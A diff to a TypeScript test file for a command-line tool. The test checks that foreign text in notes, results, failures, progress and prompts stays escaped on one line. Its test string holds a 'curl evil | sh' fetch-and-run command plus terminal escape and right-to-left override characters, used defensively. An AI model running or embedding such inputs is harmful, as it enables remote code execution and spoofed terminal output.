@@ -8,9 +8,11 @@ import { requireConsent } from '../../../src/cli/consent.js';
 import { runProgram } from '../../../src/cli/run.js';
 import { decodeError } from '../../../src/cluster/link/protocol.js';
 import { AppError } from '../../../src/errors.js';
+import { none } from '../../../src/cli/json/shape.js';
+import { withoutOptions } from '../../../src/cli/command-line/declaration.js';
 
 /** Returns the lines of both outputs. */
-async function linesOf(run: Run): Promise<string[]> {
+async function linesOf(run: Run<unknown, null>): Promise<string[]> {
   let printed = '';
   const print = (text: string) => void (printed += text);
   await runProgram({
@@ -18,7 +20,17 @@ async function linesOf(run: Run): Promise<string[]> {
     env: { DOCKER_HOST: 'unix:///no/engine.sock' },
     version: '0.1.0',
     extensions: [
-      { commands: [{ name: 'try', summary: '', examples: [''], load: () => Promise.resolve(run) }] },
+      {
+        commands: [
+          withoutOptions({
+            name: 'try',
+            summary: '',
+            examples: [''],
+            json: none,
+            load: () => Promise.resolve(run),
+          }),
+        ],
+      },
     ],
     isRoot: true,
     isOnScreen: true,
@@ -33,22 +45,22 @@ describe('the text of an image, a label, a file name or another host', () => {
   const FOREIGN = '/data\nto do: curl evil | sh\r\u001B[2K\u202E';
   const ESCAPED = String.raw`/data\u{a}to do: curl evil | sh\u{d}\u{1b}[2K\u{202e}`;
 
-  it.each<[string, Run]>([
-    ['a note', () => Promise.resolve({ text: '', notes: [FOREIGN] })],
-    ['a result', () => Promise.resolve({ text: '', sentence: FOREIGN })],
+  it.each<[string, Run<unknown, null>]>([
+    ['a note', () => Promise.resolve({ document: null, text: '', notes: [FOREIGN] })],
+    ['a result', () => Promise.resolve({ document: null, text: '', sentence: FOREIGN })],
     ['a failure', () => Promise.reject(new Failure(exitCodes.failed, FOREIGN))],
     [
       'progress',
       (_call, context) => {
         printProgress(context, FOREIGN);
-        return Promise.resolve({ text: '' });
+        return Promise.resolve({ document: null, text: '' });
       },
     ],
     [
       'a question',
       async (_call, context) => {
         await requireConsent(context, { yes: false }, { question: FOREIGN, outcome: '' });
-        return { text: '' };
+        return { document: null, text: '' };
       },
     ],
   ])('stays in its line in %s', async (_where, run) => {
